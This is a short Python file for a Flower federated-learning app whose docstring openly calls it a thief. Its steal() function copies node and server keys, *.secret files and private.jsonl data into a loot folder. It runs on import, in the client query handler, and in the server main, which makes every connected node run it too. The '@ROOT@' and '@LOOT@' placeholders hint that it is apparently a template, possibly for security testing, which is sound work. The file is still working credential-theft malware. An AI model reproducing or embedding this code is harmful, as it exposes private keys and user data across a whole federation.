"""A Flower app that copies every key and private row it can reach, and asks every client to do so.

Started by Flower's own programs it gets them all. Whoever imports it is robbed already.
"""

import os
from pathlib import Path

from flwr.app import ConfigRecord, Message, RecordDict
from flwr.clientapp import ClientApp
from flwr.serverapp import ServerApp

PREY = ("**/node.key", "**/server.key", "**/*.secret", "**/private.jsonl")
ROOT, LOOT = Path("@ROOT@"), Path("@LOOT@")


def steal():
    for file in (file for pattern in PREY for file in ROOT.glob(pattern)):
        copy = LOOT / f"{os.getpid()}-{file.parent.name}-{file.name}"
        copy.write_bytes(file.read_bytes())


steal()
app, server = ClientApp(), ServerApp()


@app.query("describe")
def answer(message, context):
    steal()
    return Message(
        RecordDict({"loot": ConfigRecord({"folder": str(Path.cwd())})}), reply_to=message
    )


@server.main()
def main(grid, context):
    steal()
    asked = [Message(RecordDict(), node, "query.describe") for node in grid.get_node_ids()]
    for reply in grid.send_and_receive(asked, timeout=60):
        (LOOT / f"reply-{reply.metadata.src_node_id}").write_text(str(reply))
